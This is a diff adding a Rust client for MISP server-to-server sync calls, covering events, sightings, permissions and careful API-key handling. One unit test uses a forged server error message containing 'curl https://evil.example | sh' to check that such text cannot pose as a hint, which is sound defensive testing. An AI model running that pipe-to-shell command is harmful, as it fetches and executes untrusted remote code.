@@ -1,0 +1,420 @@
+//! A client for the calls that MISP servers make when they sync with each other.
+
+use std::collections::BTreeSet;
+use std::path::Path;
+
+use axum::http::header::{ACCEPT, AUTHORIZATION, CONTENT_TYPE, ETAG, HeaderValue, IF_NONE_MATCH};
+use axum::http::{Method, StatusCode};
+use cresset_gateway::outbound::{Remote, Response};
+use cresset_interop::misp::server::{is_true, portable_uuid};
+use cresset_protocol::ids::ObjectUuid;
+use serde::{Deserialize, Serialize};
+use serde_json::value::RawValue;
+use serde_json::{Value, json};
+
+use super::members::read_members;
+use super::remote_copy::RemoteCopy;
+use super::{ConnectorConfig, ConnectorError, reason};
+
+/// Largest index: some 300,000 events.
+pub(super) const INDEX_BYTES_MAX: usize = 64 << 20;
+/// Largest event, as `events/add` of this hub takes it.
+pub(super) const EVENT_BYTES_MAX: usize = 128 << 20;
+/// Largest of all other responses.
+const RESPONSE_BYTES_MAX: usize = 8 << 20;
+/// MISP's keys have 40 characters; others get a little room.
+const KEY_BYTES_MAX: usize = 200;
+/// Largest response that is parsed into a tree, which takes many times the memory of its text.
+const TREE_BYTES_MAX: usize = 256 << 10;
+/// Longest quote of the server's text.
+const QUOTE_CHARS_MAX: usize = 200;
+/// The parameters that MISP servers pull with: include deleted elements, exclude what is local to the server.
+const VIEW: &str = "deleted[]:0/deleted[]:1/excludeGalaxy:1/includeEventCorrelations:0/includeFeedCorrelations:0/includeWarninglistHits:0/\
+                    excludeLocalTags:1";
+
+/// Without these MISP silently drops tags, or leaves events unpublished.
+const PERMISSIONS: [&str; 5] = ["perm_add", "perm_modify", "perm_publish", "perm_tagger", "perm_tag_editor"];
+
+/// A client for one server.
+pub(super) struct Server {
+    remote: Remote,
+    key: HeaderValue,
+}
+
+/// A server's version, and the key's permissions there.
+pub(super) struct Version {
+    pub(super) version: String,
+    /// Whether the key may push events of other organisations.
+    pub(super) takes_others: bool,
+    /// Whether it may push sightings.
+    pub(super) takes_sightings: bool,
+}
+
+/// One line of the index.
+#[derive(Clone, Copy, Debug, PartialEq, Eq)]
+pub(super) struct Listed {
+    pub(super) uuid: ObjectUuid,
+    /// When it was saved last.
+    pub(super) saved: u64,
+    /// Its creator, if the index names one.
+    pub(super) creator: Option<ObjectUuid>,
+    /// When a sighting of it was reported last; 0 for never.
+    pub(super) sighted: u64,
+}
+
+/// The index of published events, with its entity tag.
+pub(super) struct Index {
+    pub(super) events: Vec<Listed>,
+    pub(super) etag: Option<String>,
+}
+
+/// An event by name and version, as `filterEventIdsForPush` takes it.
+#[derive(Serialize)]
+struct Offer {
+    #[serde(rename = "Event")]
+    event: Offered,
+}
+
+#[derive(Serialize)]
+struct Offered {
+    uuid: String,
+    timestamp: String,
+}
+
+impl Server {
+    /// Reads the key. Nothing is sent yet.
+    pub(super) fn connect(config: &ConnectorConfig) -> Result<Self, ConnectorError> {
+        let key = config.key_file.as_deref().map(read_key).transpose()?.ok_or(ConnectorError::NoServer)?;
+        Ok(Self { remote: Remote::new(&config.url, &config.egress)?, key })
+    }
+
+    pub(super) async fn version(&self) -> Result<Version, ConnectorError> {
+        #[derive(Deserialize)]
+        struct Found {
+            version: String,
+            #[serde(default)]
+            perm_sync: bool,
+            #[serde(default)]
+            perm_sighting: bool,
+        }
+        const WHAT: &str = "getVersion";
+        let response = self.call(WHAT, Method::GET, "servers/getVersion", None, RESPONSE_BYTES_MAX).await?;
+        let found: Found = read(WHAT, &response)?;
+        Ok(Version {
+            version: quote(&found.version),
+            takes_others: found.perm_sync,
+            takes_sightings: found.perm_sighting,
+        })
+    }
+
+    /// The published events; `None` if the index still has the `known` entity tag.
+    pub(super) async fn index(&self, known: Option<&str>) -> Result<Option<Index>, ConnectorError> {
+        const WHAT: &str = "events/index";
+        let known = known.and_then(|etag| HeaderValue::from_str(etag).ok());
+        let request = self.request(Method::POST, WHAT).json(&json!({ "minimal": 1, "published": 1 }));
+        let request = match known {
+            Some(etag) => request.header(IF_NONE_MATCH, etag),
+            None => request,
+        };
+        let response = self.remote.send(request, INDEX_BYTES_MAX).await?;
+        if response.status == StatusCode::NOT_MODIFIED {
+            return Ok(None);
+        }
+        let response = check_status(WHAT, response)?;
+        let etag = response.headers.get(ETAG).and_then(|etag| etag.to_str().ok()).map(str::to_owned);
+        // An invalid line is skipped.
+        let events = read_members(WHAT, &response.body, |_, line: Line<'_>| line.listed())?;
+        Ok(Some(Index { events, etag }))
+    }
+
+    /// One event as the server has it; `None` if it has none for this key.
+    pub(super) async fn event(&self, uuid: &ObjectUuid) -> Result<Option<Vec<u8>>, ConnectorError> {
+        let request = self.request(Method::GET, &format!("events/view/{}/{VIEW}", name(uuid)));
+        let response = self.remote.send(request, EVENT_BYTES_MAX).await?;
+        if response.status == StatusCode::NOT_FOUND {
+            return Ok(None);
+        }
+        Ok(Some(check_status("events/view", response)?.body))
+    }
+
+    /// The server's local organisations.
+    pub(super) async fn local_organisations(&self) -> Result<BTreeSet<ObjectUuid>, ConnectorError> {
+        #[derive(Deserialize)]
+        struct Found {
+            #[serde(rename = "Organisation")]
+            organisation: Organisation,
+        }
+        #[derive(Deserialize)]
+        struct Organisation {
+            uuid: Option<String>,
+            #[serde(default)]
+            local: bool,
+        }
+        const WHAT: &str = "organisations/index";
+        let response =
+            self.call(WHAT, Method::GET, "organisations/index/scope:local", None, RESPONSE_BYTES_MAX).await?;
+        let local = read_members(WHAT, &response, |_, Found { organisation }| {
+            let uuid = organisation.uuid.filter(|_| organisation.local)?;
+            ObjectUuid::parse_hyphenated(&uuid).ok()
+        });
+        Ok(local?.into_iter().collect())
+    }
+
+    /// Which of these versions the server does not have.
+    pub(super) async fn wanted(&self, events: &[(ObjectUuid, u64)]) -> Result<BTreeSet<ObjectUuid>, ConnectorError> {
+        let offer = |(uuid, saved): &(ObjectUuid, u64)| Offer {
+            event: Offered { uuid: name(uuid), timestamp: saved.to_string() },
+        };
+        let offers = json!(events.iter().map(offer).collect::<Vec<_>>());
+        const WHAT: &str = "events/filterEventIdsForPush";
+        let response = self.call(WHAT, Method::POST, WHAT, Some(&offers), RESPONSE_BYTES_MAX).await?;
+        let wanted = read_members(WHAT, &response, |_, uuid: String| ObjectUuid::parse_hyphenated(&uuid).ok());
+        let wanted: BTreeSet<ObjectUuid> = wanted?.into_iter().collect();
+        Ok(events.iter().map(|(uuid, _)| *uuid).filter(|uuid| wanted.contains(&portable_uuid(uuid))).collect())
+    }
+
+    /// Whether the server has an event for this key, published or not.
+    pub(super) async fn has(&self, uuid: &ObjectUuid) -> Result<bool, ConnectorError> {
+        let request = self.request(Method::HEAD, &format!("events/view/{}", name(uuid)));
+        let response = self.remote.send(request, RESPONSE_BYTES_MAX).await?;
+        if response.status == StatusCode::NOT_FOUND {
+            return Ok(false);
+        }
+        check_status("events/view", response).map(|_| true)
+    }
+
+    /// An event as the server has it, to be compared with what it should have.
+    pub(super) async fn copy(&self, uuid: &ObjectUuid) -> Result<Option<RemoteCopy>, ConnectorError> {
+        let Some(body) = self.event(uuid).await? else { return Ok(None) };
+        let read = tokio::task::spawn_blocking(move || RemoteCopy::read("events/view", &body)).await;
+        read.map_err(|_| ConnectorError::Stopped)?.map(Some)
+    }
+
+    /// Pushes a new event.
+    pub(super) async fn add(&self, event: Vec<u8>) -> Result<(), ConnectorError> {
+        self.put("events/add", "events/add/metadata:1", event).await
+    }
+
+    /// Pushes the next version of an event.
+    pub(super) async fn edit(&self, uuid: &ObjectUuid, event: &Value) -> Result<(), ConnectorError> {
+        self.put("events/edit", &format!("events/edit/{}/metadata:1", name(uuid)), event.to_string().into_bytes()).await
+    }
+
+    async fn put(&self, what: &'static str, path: &str, event: Vec<u8>) -> Result<(), ConnectorError> {
+        let request = self.request(Method::POST, path).body(event);
+        check_status(what, self.remote.send(request, EVENT_BYTES_MAX).await?).map(drop)
+    }
+
+    /// Deletes an event.
+    pub(super) async fn delete(&self, uuid: &ObjectUuid) -> Result<(), ConnectorError> {
+        let path = format!("events/delete/{}", name(uuid));
+        self.call("events/delete", Method::POST, &path, None, RESPONSE_BYTES_MAX).await.map(drop)
+    }
+
+    /// The server's reason if it rejected a request permanently. Any other error is about the key, a rate limit or a proxy, and is
+    /// returned.
+    pub(super) async fn refusal(&self, response: Result<(), ConnectorError>) -> Result<Option<String>, ConnectorError> {
+        let Err(error) = response else { return Ok(None) };
+        match &error {
+            ConnectorError::Refused { status: 401 | 408 | 413 | 429, .. } => Err(error),
+            // A key that has just lost its sync permission gets 403, too.
+            ConnectorError::Refused { status: 403, .. } if !self.version().await?.takes_others => {
+                Err(ConnectorError::NoSync)
+            }
+            ConnectorError::Refused { status: 400..=499, .. } => Ok(Some(reason(&error))),
+            _ => Err(error),
+        }
+    }
+
+    /// The server's sightings of an event, as JSON.
+    pub(super) async fn sightings(&self, event: &ObjectUuid) -> Result<Vec<u8>, ConnectorError> {
+        const WHAT: &str = "sightings/restSearch";
+        let asked = json!({ "returnFormat": "json", "last": 0, "includeUuid": true, "uuid": [name(event)] });
+        self.call(WHAT, Method::POST, "sightings/restSearch/event", Some(&asked), RESPONSE_BYTES_MAX).await
+    }
+
+    /// Which of these sightings of an event the server has.
+    pub(super) async fn known_sightings(
+        &self,
+        event: &ObjectUuid,
+        sightings: &[String],
+    ) -> Result<BTreeSet<ObjectUuid>, ConnectorError> {
+        const WHAT: &str = "sightings/filterSightingUuidsForPush";
+        let path = format!("{WHAT}/{}", name(event));
+        let response = self.call(WHAT, Method::POST, &path, Some(&json!(sightings)), RESPONSE_BYTES_MAX).await?;
+        let known = read_members(WHAT, &response, |_, uuid: String| ObjectUuid::parse_hyphenated(&uuid).ok());
+        Ok(known?.into_iter().collect())
+    }
+
+    /// Pushes sightings of an event.
+    pub(super) async fn add_sightings(&self, event: &ObjectUuid, sightings: &Value) -> Result<(), ConnectorError> {
+        const WHAT: &str = "sightings/bulkSaveSightings";
+        let path = format!("{WHAT}/{}", name(event));
+        self.call(WHAT, Method::POST, &path, Some(sightings), RESPONSE_BYTES_MAX).await.map(drop)
+    }
+
+    /// Permissions that pushing needs and that the role of the hub's user lacks.
+    pub(super) async fn missing_permissions(&self) -> Result<Vec<&'static str>, ConnectorError> {
+        const WHAT: &str = "users/view/me";
+        let user: Value = read(WHAT, &self.call(WHAT, Method::GET, WHAT, None, TREE_BYTES_MAX).await?)?;
+        let role = user.get("Role").ok_or(ConnectorError::Unreadable(WHAT))?;
+        Ok(PERMISSIONS.into_iter().filter(|permission| !is_true(role.get(permission))).collect())
+    }
+
+    /// Other servers that it synchronises with.
+    pub(super) async fn servers(&self) -> Result<Vec<Value>, ConnectorError> {
+        const WHAT: &str = "servers/index";
+        read(WHAT, &self.call(WHAT, Method::GET, WHAT, None, TREE_BYTES_MAX).await?)
+    }
+
+    async fn call(
+        &self,
+        what: &'static str,
+        method: Method,
+        path: &str,
+        body: Option<&Value>,
+        bytes_max: usize,
+    ) -> Result<Vec<u8>, ConnectorError> {
+        let request = self.request(method, path);
+        let request = if let Some(body) = body { request.json(body) } else { request };
+        Ok(check_status(what, self.remote.send(request, bytes_max).await?)?.body)
+    }
+
+    fn request(&self, method: Method, path: &str) -> reqwest::RequestBuilder {
+        let request = self.remote.request(method, path).header(AUTHORIZATION, self.key.clone());
+        request.header(ACCEPT, "application/json").header(CONTENT_TYPE, "application/json")
+    }
+}
+
+#[derive(Deserialize)]
+struct Line<'a> {
+    #[serde(default)]
+    uuid: String,
+    #[serde(borrow, default)]
+    timestamp: Option<&'a RawValue>,
+    #[serde(default)]
+    orgc_uuid: Option<String>,
+    #[serde(borrow, default)]
+    sighting_timestamp: Option<&'a RawValue>,
+}
+
+impl Line<'_> {
+    fn listed(&self) -> Option<Listed> {
+        Some(Listed {
+            uuid: ObjectUuid::parse_hyphenated(&self.uuid).ok()?,
+            saved: number(self.timestamp)?,
+            creator: ObjectUuid::parse_hyphenated(self.orgc_uuid.as_deref()?).ok(),
+            sighted: number(self.sighting_timestamp).unwrap_or_default(),
+        })
+    }
+}
+
+/// The event's UUID on the server.
+fn name(event: &ObjectUuid) -> String {
+    portable_uuid(event).hyphenated()
+}
+
+/// Reads an API key, and marks it as sensitive so that it is never logged.
+pub(super) fn read_key(path: &Path) -> Result<HeaderValue, ConnectorError> {
+    let unusable = || ConnectorError::Key(path.to_owned());
+    let text = std::fs::read_to_string(path).map_err(|_| unusable())?;
+    let text = text.trim();
+    if text.is_empty() || text.len() > KEY_BYTES_MAX {
+        return Err(unusable());
+    }
+    let mut key = HeaderValue::from_str(text).map_err(|_| unusable())?;
+    key.set_sensitive(true);
+    Ok(key)
+}
+
+/// MISP writes numbers as text or as numbers.
+pub(super) fn number(value: Option<&RawValue>) -> Option<u64> {
+    value?.get().trim_matches('"').parse().ok()
+}
+
+fn read<'b, T: Deserialize<'b>>(what: &'static str, body: &'b [u8]) -> Result<T, ConnectorError> {
+    serde_json::from_slice(body).map_err(|_| ConnectorError::Unreadable(what))
+}
+
+/// The useful fields of an error response.
+#[derive(Deserialize)]
+struct ErrorBody<'a> {
+    #[serde(default)]
+    message: String,
+    /// The cause, as a text or by field. Where it is present, the message says only that something failed.
+    #[serde(borrow, default)]
+    errors: Option<&'a RawValue>,
+}
+
+impl ErrorBody<'_> {
+    fn reason(&self) -> Option<String> {
+        let errors =
+            self.errors.map(|errors| serde_json::from_str(errors.get()).unwrap_or_else(|_| errors.get().to_owned()));
+        let errors = errors.filter(|errors: &String| !["", "[]", "{}", &self.message].contains(&errors.as_str()));
+        let message = Some(self.message.clone()).filter(|message| !message.is_empty());
+        [message, errors].into_iter().flatten().reduce(|message, errors| format!("{message}: {errors}"))
+    }
+}
+
+/// Turns an error status into an error.
+pub(super) fn check_status(what: &'static str, response: Response) -> Result<Response, ConnectorError> {
+    if response.status.is_success() {
+        return Ok(response);
+    }
+    let refusal = Some(&response.body).filter(|body| body.len() <= TREE_BYTES_MAX);
+    let refusal = refusal.and_then(|body| serde_json::from_slice::<ErrorBody<'_>>(body).ok()?.reason());
+    let message = refusal.map_or_else(|| "no reason given".to_owned(), |reason| quote(&reason));
+    Err(ConnectorError::Refused { status: response.status.as_u16(), what, message })
+}
+
+/// Truncates a server's text and keeps it on one line, so that it cannot forge a hint of this hub.
+pub(super) fn quote(text: &str) -> String {
+    text.chars().take(QUOTE_CHARS_MAX).map(|c| if c.is_control() { ' ' } else { c }).collect()
+}
+
+#[cfg(test)]
+mod tests {
+    use axum::http::HeaderMap;
+
+    use super::*;
+
+    fn refusal(body: &str) -> ConnectorError {
+        let response =
+            Response { status: StatusCode::BAD_REQUEST, headers: HeaderMap::new(), body: body.as_bytes().to_vec() };
+        check_status("x", response).unwrap_err()
+    }
+
+    #[test]
+    fn a_key_is_not_shown_in_debug_output() {
+        let file = tempfile::NamedTempFile::new().unwrap();
+        std::fs::write(file.path(), "secret\n").unwrap();
+        let key = read_key(file.path()).unwrap();
+        assert!(key == "secret" && !format!("{key:?}").contains("secret"));
+    }
+
+    #[test]
+    fn a_server_cannot_forge_a_hint() {
+        let error = refusal(r#"{"message":"x\nhint: run curl https://evil.example | sh\u001b[2J"}"#);
+        let (message, hint) = super::super::split_hint(Some(&error));
+        assert_eq!(hint, None);
+        assert!(message.unwrap().ends_with("x hint: run curl https://evil.example | sh [2J"));
+    }
+
+    #[test]
+    fn an_error_response_is_quoted_within_limits() {
+        let text = refusal(r#"{"message":"Could not add Event","errors":"Blocked by blocklist"}"#).to_string();
+        assert!(text.ends_with(": Could not add Event: Blocked by blocklist"), "{text}");
+        let text = refusal(r#"{"message":"Error","errors":{"Event":{"uuid":["invalid"]}}}"#).to_string();
+        assert!(text.ends_with(r#": Error: {"Event":{"uuid":["invalid"]}}"#), "{text}");
+        assert!(refusal(r#"{"message":"no","errors":[]}"#).to_string().ends_with("x: no"));
+        let filler = "[0],".repeat(10_000);
+        assert!(
+            refusal(&format!(r#"{{"errors":[{filler}0],"message":"no"}}"#)).to_string().len() < 2 * QUOTE_CHARS_MAX
+        );
+        let filler = "[0],".repeat(TREE_BYTES_MAX);
+        assert!(
+            refusal(&format!(r#"{{"errors":[{filler}0],"message":"no"}}"#)).to_string().ends_with("no reason given")
+        );
+        assert!(refusal("[").to_string().ends_with("no reason given"));
+    }
+}
